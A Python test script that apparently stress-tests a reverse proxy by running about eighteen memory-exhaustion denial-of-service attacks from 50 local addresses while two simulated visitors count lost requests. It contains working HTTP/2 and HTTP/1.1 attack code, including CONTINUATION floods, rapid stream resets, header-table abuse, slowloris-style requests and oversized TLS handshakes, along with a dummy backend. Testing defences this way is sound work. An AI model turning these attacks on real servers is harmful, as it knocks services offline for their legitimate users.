"""Attacks a proxy in a test from 50 addresses, beside two honest visitors.

    attacks.py list
    attacks.py application
    attacks.py run ATTACK SECONDS SEED ADDRESS PORT NAME NETWORK LOCAL_ADDRESS

The attackers have the addresses NETWORK.1 to NETWORK.50, and one visitor has NETWORK.100. The site
answers `/` with little, `/picture` with 30 kB, `/large` with more than a socket takes, and neither
reads nor answers `/wait`. The attacks are on memory, so they pause between their connections and
need little CPU. `run` prints JSON.
"""

import asyncio
import collections
import contextlib
import functools
import http.client
import json
import random
import resource
import socket
import ssl
import struct
import sys
import threading
import time

ATTACKERS = 50
CONNECTIONS_PER_ATTACKER = 60
VISIT_SECONDS_MAX = 30
STREAMS = range(1, 200, 2)
DATA, HEADERS, RESET, SETTINGS, PING, WINDOW_UPDATE, CONTINUATION, UNKNOWN = 0, 1, 3, 4, 6, 8, 9, 99
END_STREAM, ACK, END_HEADERS = 1, 1, 4
EMPTY_ACCEPT = b"\x93"
# Beside the cookies, a browser sends about so many fields, of about this size.
BROWSER_FIELDS = 10
BROWSER_VALUE = "x" * 40


def frame(kind, flags, stream, payload=b""):
    return len(payload).to_bytes(3, "big") + struct.pack(">BBI", kind, flags, stream) + payload


def field(first_byte, value):
    return bytes([first_byte, len(value)]) + value.encode()


def tls_context(protocol):
    context = ssl.SSLContext(ssl.PROTOCOL_TLS_CLIENT)
    context.check_hostname = False
    context.verify_mode = ssl.CERT_NONE
    context.set_alpn_protocols([protocol])
    return context


CONTEXTS = {it: tls_context(it) for it in ["h2", "http/1.1"]}


class Connection:
    def __init__(self, proxy, name, source):
        self.name = name
        self.socket = socket.create_connection(proxy, VISIT_SECONDS_MAX, (source, 0))
        self.socket.setsockopt(socket.IPPROTO_TCP, socket.TCP_NODELAY, 1)
        # It is sent every few seconds, to look alive.
        self.reminder = b""

    def send(self, data):
        self.socket.sendall(data)

    def start_tls(self, protocol="http/1.1"):
        self.socket = CONTEXTS[protocol].wrap_socket(self.socket, server_hostname=self.name)

    def start_http1(self, line, rest):
        self.start_tls()
        self.send(f"{line} HTTP/1.1\r\nHost: {self.name}\r\n{rest}".encode())

    def start_http2(self, window=0):
        self.start_tls("h2")
        settings = frame(SETTINGS, 0, 0, struct.pack(">HI", 4, window))
        self.send(b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n" + settings + frame(SETTINGS, ACK, 0))
        self.reminder = frame(PING, 0, 0, bytes(8))

    def head(self, method, path, name=None):
        return field(2, method) + b"\x87" + field(4, path) + field(1, name or self.name)

    def send_on_all_streams(self, kind, flags, payload):
        self.send(b"".join(frame(kind, flags, it, payload) for it in STREAMS))

    def frames(self):
        with self.socket.makefile("rb") as reader:
            while len(head := reader.read(9)) == 9:
                kind, flags, stream = struct.unpack(">BBI", head[3:])
                yield kind, flags, stream, reader.read(int.from_bytes(head[:3], "big"))


def trailers(connection, name=None):
    connection.start_http2()
    connection.send_on_all_streams(HEADERS, END_HEADERS, connection.head("POST", "/wait", name))
    time.sleep(0.1)
    connection.send_on_all_streams(HEADERS, END_HEADERS | END_STREAM, EMPTY_ACCEPT * 1600)


def refused_trailers(connection):
    trailers(connection, "refused.invalid")


def fields(connection):
    connection.start_http2()
    head = connection.head("GET", "/wait") + EMPTY_ACCEPT * 800
    connection.send_on_all_streams(HEADERS, END_HEADERS | END_STREAM, head)


def closed_window(connection, path="/"):
    connection.start_http2()
    connection.send_on_all_streams(HEADERS, END_HEADERS | END_STREAM, connection.head("GET", path))


def closed_window_large(connection):
    closed_window(connection, "/large")


def unread_uploads(connection):
    connection.start_http2()
    for stream in [1, 3]:
        connection.send(frame(HEADERS, END_HEADERS, stream, connection.head("POST", "/wait")))

    connection.socket.settimeout(1)
    windows = {0: 65535, 1: 65535, 3: 65535}
    for kind, _, stream, payload in connection.frames():
        if kind == WINDOW_UPDATE:
            windows[stream] += int.from_bytes(payload, "big")
        if kind == SETTINGS and payload:
            windows[1] = windows[3] = dict(struct.iter_unpack(">HI", payload)).get(4, 65535)

        for stream in [1, 3]:
            while (size := min(windows[0], windows[stream], 16384)) > 0:
                connection.send(frame(DATA, 0, stream, bytes(size)))
                windows[0] -= size
                windows[stream] -= size


def tiny_frames(connection):
    connection.start_http2()
    connection.send(frame(HEADERS, END_HEADERS, 1, connection.head("POST", "/wait")))
    connection.send(frame(DATA, 0, 1, b"x") * 500)


def header_table(connection):
    """Each path enters the table of headers, and has arrived in a buffer of its own."""
    connection.start_http2(65535)
    for stream in STREAMS:
        head = b"\x82\x87" + field(0x44, "/") + field(1, "refused.invalid")
        filler = frame(UNKNOWN, 0, 0, bytes(16000))
        connection.send(frame(HEADERS, END_HEADERS | END_STREAM, stream, head) + filler)


def endless_headers(connection):
    connection.start_http2()
    start_of_long_value = b"\x0f\x04\x7f\xff\xff\x7f"
    head = connection.head("GET", "/") + EMPTY_ACCEPT * 800 + start_of_long_value
    connection.send(frame(HEADERS, 0, 1, head) + frame(CONTINUATION, 0, 1, b"x" * 16384) * 5)
    connection.reminder = b""


def keep_busy(connection, split_blocks, uploads):
    """Split blocks of headers make it expensive. Its uploads are just too fast to stall."""
    connection.start_http2(65535)
    head = connection.head("GET", "/")
    for stream in STREAMS[:split_blocks]:
        start = frame(HEADERS, END_STREAM, stream, head[:1])
        connection.send(start + frame(CONTINUATION, END_HEADERS, stream, head[1:]))

    streams = STREAMS[split_blocks : split_blocks + uploads]
    for stream in streams:
        connection.send(frame(HEADERS, END_HEADERS, stream, connection.head("POST", "/wait")))

    with contextlib.closing(connection.socket):
        for _ in range(40):
            connection.send(b"".join(frame(DATA, 0, it, bytes(1200)) for it in streams))
            time.sleep(0.25)


def split_headers(connection):
    keep_busy(connection, split_blocks=2, uploads=1)


def busy_uploads(connection):
    keep_busy(connection, split_blocks=1, uploads=4)


def resets(connection):
    closed_window(connection, "/wait")
    connection.send_on_all_streams(RESET, 0, struct.pack(">I", 8))


def idle(connection):
    connection.start_http2()


def endless_handshake(connection):
    hello = b"\x01\x00\xff\x00" + bytes(59996)
    for start in range(0, len(hello), 15000):
        connection.send(b"\x16\x03\x01" + struct.pack(">H", 15000) + hello[start : start + 15000])


def endless_head(connection):
    connection.start_http1("GET /", f"Cookie: {'x' * 7500}\r\n" * 4 + "A: ")
    connection.reminder = b"x"


def slow_upload(connection):
    connection.start_http1("POST /wait", "Content-Length: 900000\r\n\r\n" + "x" * 100000)
    connection.reminder = b"x"


def unread_download(connection):
    connection.start_http1("GET /large", "\r\n")


def websockets(connection):
    connection.start_http1("GET /socket", "Connection: upgrade\r\nUpgrade: websocket\r\n\r\n")


# The seconds between two connections of one attacker.
PAUSES = {
    refused_trailers: 10,
    trailers: 10,
    fields: 10,
    closed_window: 10,
    closed_window_large: 30,
    unread_uploads: 20,
    header_table: 10,
    resets: 10,
    tiny_frames: 2,
    endless_headers: 2,
    slow_upload: 2,
    unread_download: 2,
    idle: 1,
    endless_handshake: 1,
    endless_head: 1,
    websockets: 1,
    split_headers: 0.2,
    busy_uploads: 0.2,
}
ATTACKS = {it.__name__: [it] for it in PAUSES} | {"mixture": list(PAUSES)}


def attack_from(connect, attacks, chance, end, counts):
    held = collections.deque(maxlen=CONNECTIONS_PER_ATTACKER)
    reminded_at = time.monotonic()

    while time.monotonic() < end:
        attack = chance.choice(attacks)
        time.sleep(chance.uniform(0, 2 * PAUSES[attack]))
        with contextlib.suppress(OSError):
            held.append(connect())
            counts["attacks"] += 1
            attack(held[-1])

        if time.monotonic() > reminded_at + 5:
            reminded_at = time.monotonic()
            for connection in held:
                with contextlib.suppress(OSError):
                    connection.socket.setblocking(False)
                    connection.send(connection.reminder)


def visit_with_http1(connection):
    connection.start_http1("GET /", "\r\n")
    response = http.client.HTTPResponse(connection.socket)
    response.begin()
    response.read()
    yield response.status == 200


def visit_with_http2(connection, pictures):
    connection.start_http2(65535)
    connection.send(frame(WINDOW_UPDATE, 0, 0, struct.pack(">I", 15 << 20)))

    # The first request puts the fields into the table of headers, and the others refer to them.
    names = [f"field-{it}" for it in range(BROWSER_FIELDS)]
    new_fields = b"".join(field(0x40, it) + field(0, BROWSER_VALUE)[1:] for it in names)
    known_fields = bytes(range(0xBE, 0xBE + BROWSER_FIELDS))

    waiting = set(STREAMS[:pictures])
    requests = b""
    for stream in sorted(waiting):
        head = connection.head("GET", "/picture") + (known_fields if requests else new_fields)
        requests += frame(HEADERS, END_HEADERS | END_STREAM, stream, head)
    connection.send(requests)

    is_ok = {}
    for kind, flags, stream, payload in connection.frames():
        if kind == HEADERS:
            # This is the status 200 in the static table.
            is_ok[stream] = payload.startswith(b"\x88")
        if kind in (HEADERS, DATA) and flags & END_STREAM:
            yield is_ok[stream]
            waiting.remove(stream)
        if not waiting:
            return


def visit_from(connect, role, pictures, end, counts):
    load_page = functools.partial(visit_with_http2, pictures=pictures)
    while time.monotonic() < end:
        for visit, requests in [(visit_with_http1, 1), (load_page, pictures)]:
            counts[f"{role}_requests"] += requests
            counts[f"{role}_lost"] += requests
            with contextlib.suppress(OSError, http.client.HTTPException):
                for is_ok in visit(connect()):
                    counts[f"{role}_lost"] -= is_ok
            time.sleep(0.2)


def run(attack, seconds, seed, address, port, name, network, local_address):
    end = time.monotonic() + int(seconds)
    counts = collections.Counter(attacks=0)

    def start(work, source, *arguments):
        def connect():
            return Connection((address, int(port)), name, source)

        thread = threading.Thread(target=work, args=(connect, *arguments, end, counts), daemon=True)
        thread.start()
        return thread

    for number in range(1, ATTACKERS + 1):
        start(attack_from, f"{network}.{number}", ATTACKS[attack], random.Random(f"{seed} {number}"))
    visitor = start(visit_from, f"{network}.100", "visitor", 40)
    neighbor = start(visit_from, local_address, "local", 100)

    visitor.join()
    neighbor.join()
    print(json.dumps(counts))


class Application(asyncio.Protocol):
    LARGE = bytes(600000)
    PICTURE = b"HTTP/1.1 200 \r\nContent-Length: 30000\r\n\r\n" + bytes(30000)

    def connection_made(self, transport):
        self.transport = transport

    def data_received(self, data):
        line = data[:20]
        if b" /wait " in line:
            self.transport.pause_reading()
            asyncio.get_running_loop().call_later(15, self.transport.abort)
        elif b" /socket " in line:
            self.transport.write(b"HTTP/1.1 101 \r\nConnection: upgrade\r\nUpgrade: websocket\r\n\r\n")
        elif b" /picture " in line:
            asyncio.get_running_loop().call_later(0.1, self.transport.write, self.PICTURE)
        elif b" /large " in line:
            self.transport.write(b"HTTP/1.1 200 \r\nContent-Length: 9000000\r\n\r\n" + self.LARGE)
        else:
            self.transport.write(b"HTTP/1.1 200 \r\nContent-Length: 6\r\n\r\nhello\n")


async def serve_application():
    server = await asyncio.get_running_loop().create_server(Application, "127.0.0.1", 0, backlog=4096)
    print(server.sockets[0].getsockname()[1], flush=True)
    await asyncio.to_thread(sys.stdin.read)


_, files_max = resource.getrlimit(resource.RLIMIT_NOFILE)
resource.setrlimit(resource.RLIMIT_NOFILE, (files_max, files_max))
match sys.argv[1:]:
    case ["list"]:
        print("\n".join(ATTACKS))
    case ["application"]:
        asyncio.run(serve_application())
    case ["run", *arguments]:
        run(*arguments)
    case _:
        sys.exit(__doc__)
